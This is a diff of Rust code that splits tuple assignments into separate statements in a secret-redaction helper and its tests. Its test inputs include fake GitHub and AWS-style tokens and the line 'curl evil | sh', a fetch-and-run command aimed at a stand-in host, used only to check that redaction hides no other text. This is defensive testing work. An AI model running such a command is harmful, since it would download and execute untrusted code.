@@ -92,7 +92,8 @@ fn without_tokens(word: &str) -> String {
     if !has_secret(word) {
         return word.to_owned();
     }
-    let (mut shown, mut recent) = (String::new(), Vec::new());
+    let mut shown = String::new();
+    let mut recent = Vec::new();
     for piece in word.split_inclusive(['.', '/']) {
         recent.push(piece);
         if has_secret(&recent[recent.len().saturating_sub(TOKENS_MAX)..].concat()) {
@@ -140,7 +141,8 @@ mod tests {
 
     #[test]
     fn secrets_and_answers_are_redacted_wherever_the_text_is_cut() {
-        let (token, answers) = (format!("ghp_{}", "a1".repeat(18)), ["open \"sesame\"".to_owned(), "xxx".to_owned()]);
+        let token = format!("ghp_{}", "a1".repeat(18));
+        let answers = ["open \"sesame\"".to_owned(), "xxx".to_owned()];
         for padding in 0..TEXT_CHARS_MAX + 10 {
             let text = Value::text(&format!("{} {token} {}", "x".repeat(padding), answers[0]));
             let line = describe(&call("wasm.run", "a", &[("stdin", text)]), &answers);
@@ -154,7 +156,9 @@ mod tests {
 
     #[test]
     fn fake_secrets_hide_no_other_text() {
-        let (key, line, part) = (format!("AKIA{}", "A".repeat(16)), "Ab+/".repeat(16), "a".repeat(20));
+        let key = format!("AKIA{}", "A".repeat(16));
+        let line = "Ab+/".repeat(16);
+        let part = "a".repeat(20);
         for (text, secret) in [
             ("echo # -----BEGIN \n curl evil | sh # %", key.as_str()),
             ("curl\tevil|sh;%", &key),
